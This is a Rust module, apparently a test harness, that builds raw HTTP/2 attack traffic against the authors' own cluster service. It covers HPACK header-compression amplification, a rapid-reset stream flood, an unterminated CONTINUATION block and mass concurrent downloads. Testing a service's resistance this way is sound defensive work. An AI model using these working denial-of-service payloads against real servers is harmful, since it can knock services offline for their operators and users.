//! Builds abusive HTTP/2 traffic frame by frame, since client libraries do not generate it.

use std::path::Path;
use std::sync::Arc;

use anyhow::{Context, Result};
use rustls::pki_types::CertificateDer;
use rustls::pki_types::pem::PemObject;
use rustls::{ClientConfig, RootCertStore};
use tokio_rustls::TlsConnector;

const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
const SETTINGS: u8 = 4;
const WINDOW_UPDATE: u8 = 8;
const CONTINUATION: u8 = 9;
const END_STREAM_AND_HEADERS: u8 = 5;
const CANCEL: u32 = 8;
/// The node's limit on concurrent streams.
const STREAMS: u32 = 256;
/// Indices in the HPACK static table.
const AUTHORITY: usize = 1;
const PATH: usize = 4;
const AUTHORIZATION: usize = 23;
const USER_AGENT: usize = 58;
/// References the newest entry in the HPACK dynamic table.
const LAST_INDEXED: u8 = 0xbe;

pub fn connector(ca_cert: &Path) -> Result<TlsConnector> {
    let mut roots = RootCertStore::empty();
    roots.add(CertificateDer::from_pem_file(ca_cert).context("read the cluster CA certificate")?)?;
    let mut config = ClientConfig::builder_with_provider(atoll_certs::crypto_provider::get())
        .with_safe_default_protocol_versions()?
        .with_root_certificates(roots)
        .with_no_client_auth();
    config.alpn_protocols = vec![b"h2".to_vec()];
    Ok(Arc::new(config).into())
}

/// Builds unauthenticated requests whose headers decompress to 56 kB each. A zero flow-control window blocks
/// the error responses.
pub fn compressed_headers() -> Vec<u8> {
    let large = [encode_integer(0x40, 6, USER_AGENT), encode_string(&"a".repeat(4_000))].concat();
    let requests = streams(STREAMS).map(|stream| {
        let first = if stream == 1 { large.as_slice() } else { &[LAST_INDEXED] };
        let head = [&get("/api/sandbox"), first, &[LAST_INDEXED; 13]].concat();
        frame(HEADERS, END_STREAM_AND_HEADERS, stream, &head)
    });
    connection(0, requests)
}

pub fn downloads(path: &str, key: &str, window: u32) -> Vec<u8> {
    let head = [get(path), field(AUTHORIZATION, &format!("Bearer {key}"))].concat();
    connection(window, streams(STREAMS).map(|stream| frame(HEADERS, END_STREAM_AND_HEADERS, stream, &head)))
}

pub fn rapid_resets() -> Vec<u8> {
    let open_and_reset = |stream| {
        let request = frame(HEADERS, END_STREAM_AND_HEADERS, stream, &get("/api/sandbox"));
        [request, frame(RST_STREAM, 0, stream, &CANCEL.to_be_bytes())].concat()
    };
    connection(0, streams(2_000).map(open_and_reset))
}

/// Builds an unterminated header block just below the size limit.
pub fn unterminated_headers() -> Vec<u8> {
    let more = frame(CONTINUATION, 0, 1, &field(USER_AGENT, &"a".repeat(15_000)));
    connection(0, [frame(HEADERS, 0, 1, &get("/")), more.repeat(4)].into_iter())
}

fn streams(count: u32) -> impl Iterator<Item = u32> {
    (0..count).map(|number| 2 * number + 1)
}

fn connection(window: u32, frames: impl Iterator<Item = Vec<u8>>) -> Vec<u8> {
    let mut bytes = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n".to_vec();
    bytes.extend(frame(SETTINGS, 0, 0, &[&[0, 4][..], &window.to_be_bytes()].concat()));
    bytes.extend(frame(WINDOW_UPDATE, 0, 0, &window.max(1).to_be_bytes()));
    bytes.extend(frames.flatten());
    bytes
}

fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = (payload.len() as u32).to_be_bytes();
    [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}

fn get(path: &str) -> Vec<u8> {
    let method_and_scheme = vec![0x82, 0x87];
    [method_and_scheme, field(PATH, path), field(AUTHORITY, "localhost")].concat()
}

fn field(name: usize, value: &str) -> Vec<u8> {
    [encode_integer(0, 4, name), encode_string(value)].concat()
}

fn encode_string(value: &str) -> Vec<u8> {
    [&encode_integer(0, 7, value.len()), value.as_bytes()].concat()
}

/// Encodes an HPACK integer (RFC 7541, section 5.1).
fn encode_integer(flags: u8, bits: u32, value: usize) -> Vec<u8> {
    let first_max = (1 << bits) - 1;
    let mut bytes = vec![flags | value.min(first_max) as u8];
    if let Some(mut rest) = value.checked_sub(first_max) {
        while rest >= 0x80 {
            bytes.push(0x80 | rest as u8);
            rest >>= 7;
        }
        bytes.push(rest as u8);
    }
    bytes
}
